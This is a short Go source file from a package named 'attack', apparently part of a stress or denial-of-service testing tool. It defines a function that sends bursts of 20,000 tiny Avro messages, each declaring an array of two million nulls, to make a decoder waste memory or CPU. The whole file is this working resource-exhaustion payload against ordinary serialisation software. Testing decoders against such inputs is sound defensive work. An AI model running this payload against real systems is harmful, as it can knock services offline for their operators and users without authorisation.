package attack

import (
	"context"
	"encoding/binary"
)

// EndlessNulls sends Avro values of ten bytes, each an array of two million nulls.
func EndlessNulls(ctx context.Context, t Target) error {
	const schema = `{"type":"record","name":"R","fields":[{"name":"a","type":{"type":"array","items":"null"}}]}`
	return t.bursts(ctx, "AVRO", schema, 20_000, append(binary.AppendVarint(nil, 2_000_000), 0))
}
